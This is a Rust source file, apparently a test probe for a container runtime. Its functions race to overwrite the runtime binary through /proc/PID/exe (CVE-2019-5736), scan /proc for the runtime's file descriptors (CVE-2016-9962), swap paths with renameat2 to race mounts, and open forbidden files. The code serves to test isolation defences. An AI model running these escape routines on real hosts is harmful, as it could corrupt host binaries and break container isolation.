//! Attacks from inside a container: overwriting the runtime's binary, swapping paths, and opening
//! forbidden files.

use std::ffi::CString;
use std::fs::OpenOptions;
use std::process::ExitCode;
use std::time::{Duration, Instant};

/// Maximum duration of a race attack. The suites normally kill the attacker earlier.
const RACE: Duration = Duration::from_secs(60);

/// Repeatedly tries to open `/proc/PID/exe` for writing and prints `written` on success
/// (CVE-2019-5736). Without a PID, tries every visible process.
pub fn write_exe(args: &[&str]) -> ExitCode {
    let until = Instant::now() + RACE;
    while Instant::now() < until {
        let pids: Vec<String> = match args.first() {
            Some(pid) => vec![(*pid).to_owned()],
            None => std::fs::read_dir("/proc")
                .into_iter()
                .flatten()
                .flatten()
                .map(|entry| entry.file_name().to_string_lossy().into_owned())
                .filter(|name| name.bytes().all(|byte| byte.is_ascii_digit()))
                .collect(),
        };
        for pid in pids {
            let exe = format!("/proc/{pid}/exe");
            // Skip processes that run this test program or busybox. Those binaries belong to the
            // container's own rootfs, so overwriting them would not be an escape.
            if std::fs::read_link(&exe).is_ok_and(|path| path.ends_with("probe") || path.ends_with("busybox")) {
                continue;
            }
            if let Ok(mut file) = OpenOptions::new().write(true).open(&exe) {
                use std::io::Write;
                let _ = file.write_all(b"#!/bin/owned\n");
                println!("written {pid}");
                return ExitCode::SUCCESS;
            }
        }
    }
    println!("never");
    ExitCode::FAILURE
}

/// Scans `/proc` for a process whose executable is not part of the container, and prints it.
///
/// An attacker who can read the runtime's `exe` link can also open its file descriptors
/// (CVE-2016-9962).
pub fn peek() -> ExitCode {
    let until = Instant::now() + RACE;
    while Instant::now() < until {
        for entry in std::fs::read_dir("/proc").into_iter().flatten().flatten() {
            let name = entry.file_name().to_string_lossy().into_owned();
            if !name.bytes().all(|byte| byte.is_ascii_digit()) {
                continue;
            }
            let Ok(program) = std::fs::read_link(entry.path().join("exe")) else { continue };
            let own = program.ends_with("probe") || program.ends_with("busybox");
            if !own {
                println!("{name} {}", program.display());
                return ExitCode::SUCCESS;
            }
        }
    }
    ExitCode::FAILURE
}

/// Swaps two paths in a tight loop (`renameat2` with `RENAME_EXCHANGE`) to race against the
/// runtime's mounts.
pub fn swap(args: &[&str]) -> ExitCode {
    let [a, b] = args else {
        eprintln!("probe: swap A B");
        return ExitCode::from(2);
    };
    let (Ok(a), Ok(b)) = (CString::new(*a), CString::new(*b)) else { return ExitCode::from(2) };
    let until = Instant::now() + RACE;
    while Instant::now() < until {
        for _ in 0..1_000 {
            // SAFETY: the paths `a` and `b` are NUL-terminated strings that outlive the call.
            unsafe { libc::renameat2(libc::AT_FDCWD, a.as_ptr(), libc::AT_FDCWD, b.as_ptr(), libc::RENAME_EXCHANGE) };
        }
    }
    ExitCode::SUCCESS
}

/// Opens each path for reading and writing and prints `PATH ok` or `PATH errno N`.
pub fn open(args: &[&str]) -> ExitCode {
    for path in args {
        match OpenOptions::new().read(true).write(true).open(path) {
            Ok(_) => println!("{path} ok"),
            Err(error) => println!("{path} errno {}", error.raw_os_error().unwrap_or(-1)),
        }
    }
    ExitCode::SUCCESS
}
